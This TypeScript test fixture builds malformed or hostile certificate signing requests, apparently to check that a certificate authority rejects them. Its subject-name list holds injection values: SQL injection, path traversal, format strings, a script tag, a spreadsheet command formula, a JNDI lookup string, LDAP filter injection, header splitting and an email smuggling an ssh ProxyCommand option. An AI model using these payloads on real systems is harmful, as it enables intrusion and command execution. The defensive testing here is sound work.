import forge from 'node-forge';
import { honest } from './hostile-requests.ts';
import { bytes, ECDSA_SHA256, rawRequest, tlv } from './raw-request.ts';
import {
  bits,
  CN,
  context,
  contextText,
  extension,
  extensionRequest,
  int,
  named,
  nothing,
  octets,
  oid,
  rdn,
  request,
  seq,
  set,
  text,
  truth,
  utf8,
  type Asn1,
} from './request-builder.ts';

const { Class, Type } = forge.asn1;
type Lie = readonly [string, () => Buffer];

const called = (what: string, name: string): Lie => [what, () => request(honest, { subject: named(name) })];
const typed = (what: string, value: Asn1): Lie => [what, () => request(honest, { subject: seq(rdn(CN, value)) })];
const attribute = (what: string, type: string, value: Asn1): Lie => [
  what,
  () => request(honest, { subject: seq(rdn(CN, utf8('lab1')), rdn(type, value)) }),
];
const string = (tag: number, content: string): Asn1 => forge.asn1.create(Class.UNIVERSAL, tag, false, content);
const subjectOf = (what: string, hex: string): Lie => [what, () => rawRequest(honest, { subject: bytes(hex) })];

const names: readonly Lie[] = [
  called('a name with a blank behind it', 'lab1 '),
  called('a name with a dot behind it', 'lab1.'),
  called('a name of a path', '../../etc/corosync/qnetd'),
  called('a name for a database', "lab1'; DROP TABLE certificates; --"),
  called('a name for printf', '%s%n%x'),
  called('a name for a browser', '<script>alert(1)</script>'),
  called('a name for a spreadsheet', '=cmd|"/c calc"!A1'),
  called('a name for a terminal', '\u001b[2J\u001b]0;owned\u0007'),
  called('a name that ends a header', 'lab1\r\n\r\nHTTP/1.1 200 OK'),
  called('a name for a directory', '*)(uid=*))(|(uid=*'),
  called('a name for a template', '${jndi:ldap://example.lab/x}'),
  called('a name with a joiner of no width', 'lab\u200d1'),
  called('a name with a mark of the byte order', '\ufefflab1'),
  called('a name in full width', 'ｌａｂ１'),
  called('a name of a picture', '🧨'),
  called('a name of NUL alone', '\0'),
  called('a name of nothing', ''),
  called('a name of another alphabet', 'xn--lb1-5cd'),
  called('the wildcard l*b1', 'l*b1'),
  called('an address', '127.0.0.1'),
  called('65 characters', 'a'.repeat(65)),
  typed('a name as UniversalString', string(28, '\0\0\0l\0\0\0a')),
  typed('a name as TeletexString', string(20, 'lab\x0e\xe1')),
  typed('a name as VideotexString', string(21, 'lab2')),
  typed('a name as NumericString', string(18, 'lab2')),
  typed('a name as PrintableString that is none', string(19, 'lab@*_2')),
  typed('a name as IA5String with a NUL', string(22, 'lab1\0lab2')),
  typed('a name as VisibleString', string(26, 'lab2')),
  typed('a name as GeneralString', string(27, 'lab2\x1b')),
  typed('a name as a BMPString of half a pair', string(30, '\xd8\x00\x00l')),
  typed('a name as a BMPString of half a character', string(30, '\x00l\x00')),
  typed('a name as a time', string(23, '261122000000Z')),
  typed('a name in overlong UTF-8', string(12, 'lab1\xc0\x80')),
  typed('a name of half a letter in UTF-8', string(12, 'lab\xf0\x9f')),
  typed('a name as a bit string', bits(Buffer.from('lab2'))),
  typed('a name as an octet string', octets(Buffer.from('lab2'))),
  typed('a name as a sequence', seq(utf8('lab2'))),
  typed('a name as nothing', nothing()),
  typed('a name as true', truth()),
  attribute('a mail address of root', '1.2.840.113549.1.9.1', text(Type.IA5STRING, "root@lab1' -oProxyCommand=x")),
  attribute('an organisation', '2.5.4.10', utf8('Umpire')),
  attribute('a country of three letters', '2.5.4.6', text(Type.PRINTABLESTRING, 'DEU')),
  attribute('a serial number in the name', '2.5.4.5', text(Type.PRINTABLESTRING, '1')),
  attribute('a user id', '0.9.2342.19200300.100.1.1', utf8('0')),
  attribute('a domain', '0.9.2342.19200300.100.1.25', text(Type.IA5STRING, 'lab')),
  subjectOf('a name without a value', '3009 3107 3005 0603 550403'),
  subjectOf('a name of three parts', '3013 3111 300f 0603 550403 0c04 6c616232 0c02 6c61'),
  subjectOf('a name that is empty all through', '3002 3100'),
  subjectOf('a name whose part is a set', '300f 310d 310b 0603 550403 0c04 6c616232'),
  subjectOf(
    'a name in the order that DER forbids',
    '3019 3117 300b 0603 550403 0c04 6c616232 3008 0603 550403 0c01 61',
  ),
  ['a type of 1,000 bytes in the name', () => rawRequest(honest, { subject: longType() })],
  [
    '900 parts of a name',
    () => request(honest, { subject: seq(...Array.from({ length: 900 }, () => rdn(CN, utf8('a')))) }),
  ],
];

function longType(): Buffer {
  const type = tlv(0x06, Buffer.alloc(1_000, 0x2a));
  return tlv(0x30, tlv(0x31, tlv(0x30, Buffer.concat([type, bytes('0c016c')]))));
}

const asking = (what: string, ...extensions: Asn1[]): Lie => [
  what,
  () => request(honest, { attributes: [context(0, extensionRequest(...extensions))] }),
];
const san = (what: string, ...general: Asn1[]): Lie => asking(what, extension('2.5.29.17', seq(...general), false));
const attributes = (what: string, ...asked: Asn1[]): Lie => [
  what,
  () => request(honest, { attributes: [context(0, ...asked)] }),
];
const purpose = (what: string, dotted: string): Lie =>
  asking(`the purpose ${what}`, extension('2.5.29.37', seq(oid(dotted))));
const dns = (name: string): Asn1 => contextText(2, name);
const PKCS9 = '1.2.840.113549.1.9';

const extensions: readonly Lie[] = [
  san('a SAN of nothing'),
  san('a SAN of a mail address', contextText(1, 'root@lab2')),
  san('a SAN of a directory name', context(4, named('Qnetd Server'))),
  san('a SAN of a user of Windows', context(0, oid('1.3.6.1.4.1.311.20.2.3'), context(0, utf8('administrator@lab')))),
  san('a SAN of an identifier', contextText(8, '\x2a\x03')),
  san('a SAN of all addresses', contextText(7, '\0'.repeat(8))),
  san('a SAN of an IPv6 address', contextText(7, '\0'.repeat(15) + '\x01')),
  san('a SAN of *.*', dns('*.*')),
  san('a SAN in capitals', dns('QNETD SERVER')),
  san('a SAN of 65 characters', dns('a'.repeat(65))),
  san('a SAN of no name', dns('')),
  san('a SAN of 500 names', ...Array.from({ length: 500 }, (_, i) => dns(`lab${i}`))),
  san('a SAN beside that of the profile', dns('lab1'), dns('Qnetd Server')),
  asking('CA:TRUE that is not critical', extension('2.5.29.19', seq(truth()), false)),
  asking('CA:TRUE written as 1', extension('2.5.29.19', Buffer.from('3003010101', 'hex'))),
  asking('CA:FALSE written out', extension('2.5.29.19', Buffer.from('3003010100', 'hex'))),
  asking('a path length of -1', extension('2.5.29.19', seq(truth(), int('ff')))),
  asking('a path length without CA', extension('2.5.29.19', seq(int('00')))),
  asking('every key usage', extension('2.5.29.15', bits(Buffer.of(0xff, 0x80), 7))),
  asking('the key usage cRLSign', extension('2.5.29.15', bits(Buffer.of(0x02), 1))),
  asking('no key usage', extension('2.5.29.15', bits(Buffer.of(0x00), 7))),
  purpose('OCSPSigning', '1.3.6.1.5.5.7.3.9'),
  purpose('codeSigning', '1.3.6.1.5.5.7.3.3'),
  purpose('timeStamping', '1.3.6.1.5.5.7.3.8'),
  purpose('emailProtection', '1.3.6.1.5.5.7.3.4'),
  purpose('of logging in with a smart card', '1.3.6.1.4.1.311.20.2.2'),
  asking('the key id of another CA', extension('2.5.29.35', seq(contextText(0, 'x'.repeat(20))))),
  asking("Netscape's CA bits", extension('2.16.840.1.113730.1.1', bits(Buffer.of(0x07), 0))),
  asking('a comment', extension('2.16.840.1.113730.1.13', text(Type.IA5STRING, 'x'.repeat(4_000)))),
  asking(
    'a CRL location',
    extension('2.5.29.31', seq(seq(context(0, context(0, contextText(6, 'http://example.lab/')))))),
  ),
  asking(
    'a CA location',
    extension('1.3.6.1.5.5.7.1.1', seq(seq(oid('1.3.6.1.5.5.7.48.2'), contextText(6, 'ldap://example.lab/')))),
  ),
  asking('any policy', extension('2.5.29.32', seq(seq(oid('2.5.29.32.0'))))),
  asking('a mapping of policies', extension('2.5.29.33', seq(seq(oid('2.5.29.32.0'), oid('1.2.3'))))),
  asking('an end of any policy', extension('2.5.29.54', int('00'))),
  asking('another time of the key', extension('2.5.29.16', seq(contextText(0, '19700101000000Z')))),
  asking('another name of the issuer', extension('2.5.29.18', seq(dns('example.lab')))),
  asking('the poison of a precertificate', extension('1.3.6.1.4.1.11129.2.4.3', nothing())),
  asking('must-staple', extension('1.3.6.1.5.5.7.1.24', seq(int('05')))),
  asking('no check of revocation', extension('1.3.6.1.5.5.7.48.1.5', nothing())),
  asking('a proxy certificate', extension('1.3.6.1.5.5.7.1.14', seq(seq(oid('1.3.6.1.5.5.7.21.1'))))),
  asking("a template of Microsoft's CA", extension('1.3.6.1.4.1.311.20.2', text(Type.UTF8, 'SubCA'))),
  asking('100 extensions', ...Array.from({ length: 100 }, (_, i) => extension(`1.3.6.1.4.1.99999.${i}`, nothing()))),
  asking('no extension at all'),
  attributes(
    "extensions in Microsoft's attribute",
    seq(oid('1.3.6.1.4.1.311.2.1.14'), set(seq(extension('2.5.29.19', seq(truth()))))),
  ),
  attributes(
    'two requests for extensions',
    extensionRequest(extension('2.5.29.19', seq(truth()))),
    extensionRequest(extension('2.5.29.17', seq(dns('lab2')))),
  ),
  attributes(
    'two values of one attribute',
    seq(
      oid(`${PKCS9}.14`),
      set(seq(extension('2.5.29.19', seq(truth()))), seq(extension('2.5.29.17', seq(dns('lab2'))))),
    ),
  ),
  attributes('an attribute without a value', seq(oid(`${PKCS9}.14`), set())),
  attributes('an attribute without a set', seq(oid(`${PKCS9}.14`))),
  attributes(
    'the same challenge password twice',
    ...Array.from({ length: 2 }, () => seq(oid(`${PKCS9}.7`), set(utf8('x')))),
  ),
  attributes('a friendly name', seq(oid(`${PKCS9}.20`), set(utf8('QNet CA')))),
  attributes(
    '200 attributes',
    ...Array.from({ length: 200 }, (_, i) => seq(oid(`1.3.6.1.4.1.99999.${i}`), set(nothing()))),
  ),
  [
    'parameters for an algorithm that takes none',
    () => rawRequest(honest, { algorithm: tlv(0x30, Buffer.concat([ECDSA_SHA256.subarray(2), bytes('0500')])) }),
  ],
  [
    '10 kB of parameters of the algorithm',
    () =>
      rawRequest(honest, {
        algorithm: tlv(0x30, Buffer.concat([ECDSA_SHA256.subarray(2), tlv(0x04, Buffer.alloc(10_000))])),
      }),
  ],
];

/** Like `lyingRequests`: what each one asks for and does not get. */
export const moreLies: readonly Lie[] = [...names, ...extensions];
